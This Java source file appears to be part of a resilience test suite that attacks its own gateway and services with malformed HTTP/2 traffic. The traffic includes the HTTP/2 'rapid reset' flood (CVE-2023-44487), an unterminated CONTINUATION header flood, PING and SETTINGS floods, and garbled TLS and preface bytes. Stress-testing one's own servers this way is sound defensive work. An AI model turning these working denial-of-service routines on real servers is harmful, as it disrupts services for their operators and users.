package dev.anvil.hostile;

import java.io.ByteArrayOutputStream;
import java.io.IOException;
import java.net.SocketException;
import java.net.URI;
import java.nio.ByteBuffer;
import java.nio.charset.StandardCharsets;
import java.time.Duration;
import java.util.SplittableRandom;

/**
 * Sends wrong first bytes, damaged HTTP/2 frames and floods of cheap frames to both ports of the gateway and to
 * the ports of the services.
 */
final class Http2Frames implements Attack {
    static final byte[] PREFACE = "PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n".getBytes(StandardCharsets.US_ASCII);
    static final String PREFACE_AND_SETTINGS = new String(PREFACE, StandardCharsets.US_ASCII) + "\0\0\0\4\0\0\0\0\0";

    private static final int CONNECTIONS = 12;
    private static final int FRAMES = 2_000;
    private static final Duration TIMEOUT = Duration.ofMillis(100);
    private static final Duration PAUSE = Duration.ofMillis(30);

    // https://www.rfc-editor.org/rfc/rfc9113#name-frame-definitions
    static final int DATA = 0;
    static final int HEADERS = 1;
    private static final int PRIORITY = 2;
    private static final int RST_STREAM = 3;
    static final int SETTINGS = 4;
    private static final int PING = 6;
    private static final int WINDOW_UPDATE = 8;
    private static final int CONTINUATION = 9;
    static final int END_HEADERS = 4;

    private static final String GET_TOKEN = "/anvil.v1.AuthService/GetAccessToken";

    private final Target target;

    Http2Frames(Target target) {
        this.target = target;
    }

    private URI port(SplittableRandom random) {
        return random.nextBoolean()
                ? target.s3Port(random.nextInt(2))
                : target.services().get(random.nextInt(target.services().size()));
    }

    @Override
    public void round(SplittableRandom random, Deadline deadline) throws IOException {
        for (int i = 0; i < CONNECTIONS && !deadline.hasPassed(); i++) {
            try (RawConnection connection = new RawConnection(port(random))) {
                connection.send(bytes(random));
                connection.status(TIMEOUT);
                if (random.nextBoolean()) {
                    connection.resetAtClose();
                }
            } catch (SocketException _) {
                // The suite closes the connection after a protocol error.
            }
            deadline.pause(PAUSE);
        }
    }

    private static byte[] bytes(SplittableRandom random) throws IOException {
        ByteArrayOutputStream out = new ByteArrayOutputStream();
        int kind = random.nextInt(10);
        if (kind == 0) {
            out.write(random(random, 2_000));
            return out.toByteArray();
        }
        if (kind == 1) {
            // The head of a TLS record with an invalid ClientHello.
            out.write(new byte[] {22, 3, 1, 2, 0, 1, 0, 1, (byte) 252, 3, 3});
            out.write(random(random, 600));
            return out.toByteArray();
        }
        out.write(PREFACE, 0, kind == 2 ? 1 + random.nextInt(PREFACE.length) : PREFACE.length);
        frame(out, SETTINGS, 0, 0, new byte[0]);
        for (int stream = 1; stream < 2 * FRAMES; stream += 2) {
            switch (kind) {
                // https://nvd.nist.gov/vuln/detail/CVE-2023-44487, "rapid reset"
                case 3 -> {
                    frame(out, HEADERS, END_HEADERS, stream, call(GET_TOKEN));
                    frame(out, RST_STREAM, 0, stream, new byte[] {0, 0, 0, 8});
                }
                // A header block without an end, https://kb.cert.org/vuls/id/421644
                case 4 -> frame(out, stream == 1 ? HEADERS : CONTINUATION, 0, 1, random(random, 200));
                case 5 -> frame(out, PING, 0, 0, new byte[8]);
                case 6 -> frame(out, SETTINGS, 0, 0, new byte[] {0, 4, 0, 0, 0, (byte) stream});
                case 7 -> frame(out, PRIORITY, 0, stream, new byte[] {0, 0, 0, 0, 16});
                case 8 -> {
                    frame(out, HEADERS, END_HEADERS, stream, call(GET_TOKEN));
                    frame(out, stream % 4 == 1 ? DATA : WINDOW_UPDATE, 0, stream, new byte[] {0, 0, 0, 1});
                }
                default ->
                    frame(
                            out,
                            random.nextInt(12),
                            random.nextInt(256),
                            random.nextInt(4) == 0 ? random.nextInt() : stream,
                            random(random, 60));
            }
        }
        return out.toByteArray();
    }

    static void frame(ByteArrayOutputStream out, int type, int flags, int stream, byte[] payload) throws IOException {
        out.write(ByteBuffer.allocate(9)
                .putInt(payload.length << 8 | type)
                .put((byte) flags)
                .putInt(stream)
                .array());
        out.write(payload);
    }

    /** The headers of a gRPC call, as literals that are not indexed. */
    static byte[] call(String method) {
        ByteArrayOutputStream block = new ByteArrayOutputStream();
        // :method POST and :scheme http from the static table of HPACK
        block.write(0x83);
        block.write(0x86);
        literal(block, ":path", method);
        literal(block, ":authority", "localhost");
        literal(block, "content-type", "application/grpc");
        literal(block, "te", "trailers");
        return block.toByteArray();
    }

    static void literal(ByteArrayOutputStream block, String name, String value) {
        block.write(0);
        string(block, name);
        string(block, value);
    }

    /** Lengths from 127 on continue in further bytes, https://www.rfc-editor.org/rfc/rfc7541#section-5.1 */
    private static void string(ByteArrayOutputStream block, String text) {
        int rest = text.length();
        if (rest >= 0x7f) {
            block.write(0x7f);
            for (rest -= 0x7f; rest >= 0x80; rest >>= 7) {
                block.write(rest | 0x80);
            }
        }
        block.write(rest);
        block.writeBytes(text.getBytes(StandardCharsets.US_ASCII));
    }

    private static byte[] random(SplittableRandom random, int atMost) {
        byte[] bytes = new byte[1 + random.nextInt(atMost)];
        random.nextBytes(bytes);
        return bytes;
    }
}
